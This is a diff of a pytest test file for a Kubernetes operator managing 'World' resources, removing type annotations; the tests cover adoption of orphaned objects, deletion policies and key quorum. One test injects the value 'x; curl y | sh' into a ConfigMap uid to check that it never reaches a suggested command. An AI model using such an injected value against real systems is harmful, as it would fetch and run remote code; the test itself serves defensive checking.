@@ -4,7 +4,6 @@ import shlex
 from typing import Any
 
 import pytest
-from syrupy.assertion import SnapshotAssertion
 
 from agentworld_core.manifests.resources import Metadata
 from agentworld_operator.controller import Controller
@@ -66,7 +65,7 @@ def adopt_as_suggested(harness: Harness) -> None:
     harness.apply("World", "aurora", {"annotations": {key: uid}})
 
 
-async def test_foreign_genesis_config_map_is_reported_and_not_overwritten() -> None:
+async def test_foreign_genesis_config_map_is_reported_and_not_overwritten():
     harness = Harness()
     harness.put("ConfigMap", "aurora-genesis", data={"notes": "mine"})
     await harness.edit(validators={"replicas": 1})
@@ -74,7 +73,7 @@ async def test_foreign_genesis_config_map_is_reported_and_not_overwritten() -> N
     assert harness.kube.read("ConfigMap", "aurora-genesis")["data"] == {"notes": "mine"}
 
 
-async def test_malformed_uid_is_not_inserted_into_a_suggested_command() -> None:
+async def test_malformed_uid_is_not_inserted_into_a_suggested_command():
     """Anyone who can write ConfigMaps controls this uid."""
     harness = Harness()
     config = genesis_config_map(Metadata(name="aurora", namespace="default", uid="x; curl y | sh"), b"")
@@ -84,7 +83,7 @@ async def test_malformed_uid_is_not_inserted_into_a_suggested_command() -> None:
     assert "curl" not in str(harness.world)
 
 
-async def test_deleted_world_leaves_only_its_data_which_a_new_one_adopts_with_the_suggested_command() -> None:
+async def test_deleted_world_leaves_only_its_data_which_a_new_one_adopts_with_the_suggested_command():
     harness = await running(2)
     await harness.once()  # the operator now remembers the World that is about to be deleted
     before, head = data(harness), harness.world["head"]["height"]
@@ -109,7 +108,7 @@ async def test_deleted_world_leaves_only_its_data_which_a_new_one_adopts_with_th
     assert kinds(harness) == KEPT, "the next deletion keeps and takes the same"
 
 
-async def test_key_generations_continue_after_adoption() -> None:
+async def test_key_generations_continue_after_adoption():
     harness = await running(2)
     harness.kube.merge("MembershipKey", "aurora-1", {"spec": {"generation": 2}})
     await harness.settle()
@@ -123,7 +122,7 @@ async def test_key_generations_continue_after_adoption() -> None:
     assert harness.member_keys("aurora-1")[-1] == 3
 
 
-async def test_objects_restored_from_a_cluster_backup_without_owners_or_uids_are_adopted() -> None:
+async def test_objects_restored_from_a_cluster_backup_without_owners_or_uids_are_adopted():
     harness = await running(2)
     before = data(harness)
     saved = [obj for (kind, _, _), obj in harness.kube.objects.items() if kind in (*KEPT, "Validator", "MembershipKey")]
@@ -145,7 +144,7 @@ async def test_objects_restored_from_a_cluster_backup_without_owners_or_uids_are
     assert owners(harness, "Validator", "aurora-0") == owners(harness, "Pod", "aurora-0") == [uid]
 
 
-async def test_orphaned_pods_are_adopted_without_a_restart_and_deleted_with_the_new_world() -> None:
+async def test_orphaned_pods_are_adopted_without_a_restart_and_deleted_with_the_new_world():
     harness = await running(2)
     orphan(harness)
     await harness.once()
@@ -160,7 +159,7 @@ async def test_orphaned_pods_are_adopted_without_a_restart_and_deleted_with_the_
 
 
 @pytest.mark.parametrize("first", few_of((1, 4, 7), 1, 1))
-async def test_adoption_completes_after_a_crash_at_any_write(first: int) -> None:
+async def test_adoption_completes_after_a_crash_at_any_write(first):
     harness = await running(1)
     before = data(harness)
     orphan(harness)
@@ -175,7 +174,7 @@ async def test_adoption_completes_after_a_crash_at_any_write(first: int) -> None
 
 
 @pytest.mark.parametrize("spec", [{}, {"paused": True}, {"validators": {"replicas": 0}}, {"hibernated": True}])
-async def test_first_reconcile_protects_the_data_of_a_world_created_by_an_older_operator(spec: dict[str, Any]) -> None:
+async def test_first_reconcile_protects_the_data_of_a_world_created_by_an_older_operator(spec):
     harness = await running(4)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
     owner = harness.kube.read("Service", "aurora-peers")["metadata"]["ownerReferences"]
@@ -196,7 +195,7 @@ async def test_first_reconcile_protects_the_data_of_a_world_created_by_an_older_
     assert not any("app.kubernetes.io/instance" in labels for labels in marked), "tools that track by it would prune"
 
 
-async def test_deletion_policy_delete_removes_everything_and_frees_the_name() -> None:
+async def test_deletion_policy_delete_removes_everything_and_frees_the_name():
     harness = await running(1)
     genesis = data(harness)["genesis"]
     await harness.edit(deletionPolicy="Delete")
@@ -209,7 +208,7 @@ async def test_deletion_policy_delete_removes_everything_and_frees_the_name() ->
     assert data(fresh)["genesis"] != genesis
 
 
-async def test_deletion_policy_delete_applies_even_if_set_just_before_the_deletion() -> None:
+async def test_deletion_policy_delete_applies_even_if_set_just_before_the_deletion():
     harness = await running(1)
     harness.apply("World", "aurora", deletionPolicy="Delete")
     world = harness.kube.read("World", "aurora")
@@ -220,7 +219,7 @@ async def test_deletion_policy_delete_applies_even_if_set_just_before_the_deleti
     assert kinds(harness) == set()
 
 
-async def test_orphaned_objects_are_kept_despite_deletion_policy_delete() -> None:
+async def test_orphaned_objects_are_kept_despite_deletion_policy_delete():
     harness = await running(2)
     await harness.edit(deletionPolicy="Delete")
     before = data(harness)
@@ -234,7 +233,7 @@ async def test_orphaned_objects_are_kept_despite_deletion_policy_delete() -> Non
     assert len(harness.kube.names("PersistentVolumeClaim")) == 2
 
 
-async def test_deleting_a_world_without_a_genesis_leaves_nothing_behind() -> None:
+async def test_deleting_a_world_without_a_genesis_leaves_nothing_behind():
     harness = Harness()
     artifact = {"configMapKeyRef": {"name": "absent", "key": "counter.wasm"}}
     missing = [{"moduleId": "counter", "version": "1.0.0", "artifact": artifact}]
@@ -244,7 +243,7 @@ async def test_deleting_a_world_without_a_genesis_leaves_nothing_behind() -> Non
     assert kinds(harness) == set()
 
 
-async def test_adoption_waits_until_the_genesis_keys_and_volumes_are_restored(text_snapshot: SnapshotAssertion) -> None:
+async def test_adoption_waits_until_the_genesis_keys_and_volumes_are_restored(text_snapshot):
     harness = await running(4)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
     await delete(harness)
@@ -275,7 +274,7 @@ async def test_adoption_waits_until_the_genesis_keys_and_volumes_are_restored(te
     assert harness.condition("World", "aurora", "Ready")[0] == "True"
 
 
-async def test_adoption_waits_for_a_cluster_restore_in_progress() -> None:
+async def test_adoption_waits_for_a_cluster_restore_in_progress():
     harness = await running(1)
     before = data(harness)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
@@ -292,9 +291,7 @@ async def test_adoption_waits_for_a_cluster_restore_in_progress() -> None:
 
 
 @pytest.mark.parametrize("lost", few_of([2, 1]))
-async def test_adoption_waits_for_missing_keys_if_the_others_have_no_quorum(
-    lost: int, text_snapshot: SnapshotAssertion
-) -> None:
+async def test_adoption_waits_for_missing_keys_if_the_others_have_no_quorum(lost, text_snapshot):
     harness = await running(4)
     before = data(harness)
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
@@ -310,7 +307,7 @@ async def test_adoption_waits_for_missing_keys_if_the_others_have_no_quorum(
     assert harness.condition("World", "aurora", "Ready")[0] == "True"
 
 
-async def test_adoption_is_refused_if_the_world_id_differs() -> None:
+async def test_adoption_is_refused_if_the_world_id_differs():
     harness = await running(1, worldId="first")
     orphan(harness)
     await harness.edit(validators={"replicas": 1}, worldId="second")
@@ -321,7 +318,7 @@ async def test_adoption_is_refused_if_the_world_id_differs() -> None:
     assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")
 
 
-async def test_adoption_with_fewer_replicas_keeps_the_keys_of_all_members() -> None:
+async def test_adoption_with_fewer_replicas_keeps_the_keys_of_all_members():
     harness = await running(4)
     before = data(harness)
     await delete(harness)
